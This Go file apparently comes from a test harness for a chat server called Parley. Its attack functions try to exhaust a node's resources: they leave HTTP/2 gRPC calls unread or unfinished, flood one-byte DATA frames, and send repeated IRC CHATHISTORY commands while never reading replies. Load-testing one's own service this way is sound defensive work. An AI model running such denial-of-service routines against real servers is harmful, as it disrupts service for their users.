package matrix

import (
	"encoding/binary"
	"errors"
	"fmt"
	"io"
	"strings"

	"golang.org/x/net/http2"

	parleyv1 "github.com/parley-chat/parley/api/parley/v1"
)

// Attacks that make a node hold on to requests, responses or connections. A "deaf" attacker never
// reads what the node sends.

const (
	// attackerRoom has long messages with many lines.
	attackerRoom = "#attackers-lines"
	// anonymousAttacker is a user without a password, who is in that room.
	anonymousAttacker = "attacker"
)

// askForHistory starts a History call whose response has the maximum size.
func askForHistory(c *h2) error {
	return errors.Join(c.call(parleyv1.ChatService_History_FullMethodName, ""),
		c.message(&parleyv1.HistoryRequest{Conversation: attackerRoom, By: anonymousAttacker}, true))
}

// deafHistory asks for history, and reads no answer.
func deafHistory(a *attacker) { a.calls(a.h2(), askForHistory) }

// greedyHistory asks for history, and reads all answers.
func greedyHistory(a *attacker) {
	const window = 1 << 30
	c := a.h2(http2.Setting{ID: http2.SettingInitialWindowSize, Val: window})
	c.WriteWindowUpdate(0, window)
	a.calls(c, askForHistory)
}

// unfinishedCalls begins calls, and never finishes them.
func unfinishedCalls(a *attacker) {
	a.calls(a.h2(), func(c *h2) error {
		return errors.Join(c.call(parleyv1.ChatService_Send_FullMethodName, ""), c.send(120_000, []byte("x"), false))
	})
}

// tinyFrames sends unfinished requests in HTTP/2 frames of one byte. Each such frame could cost the
// node a hundred bytes of memory.
func tinyFrames(a *attacker) {
	const size = 60_000
	head := []byte{0, 0, 1, 212, 192} // 120,000 bytes follow
	a.calls(a.h2(), func(c *h2) error {
		if err := c.call(parleyv1.ChatService_Send_FullMethodName, ""); err != nil {
			return err
		}
		frames := make([]byte, 0, 10*size)
		for i := range size {
			frames = append(frames, 0, 0, 1, byte(http2.FrameData), 0)
			frames = binary.BigEndian.AppendUint32(frames, c.last)
			frames = append(frames, head[min(i, len(head)-1)])
		}
		_, err := a.Write(frames)
		return err
	})
}

// deafChatHistory asks for history over IRC, and reads no answer.
func deafChatHistory(a *attacker) {
	a.tcp.SetReadBuffer(4 << 10)
	fmt.Fprintf(a, "NICK %s\r\nUSER x 0 * :x\r\nJOIN %s\r\n", anonymousAttacker, attackerRoom)
	block := []byte(strings.Repeat("CHATHISTORY LATEST "+attackerRoom+" * 256\r\n", 8))
	for err := error(nil); err == nil; {
		_, err = a.Write(block)
	}
}

// silentPeer connects, and says nothing.
func silentPeer(a *attacker) { io.Copy(io.Discard, a.tcp) }
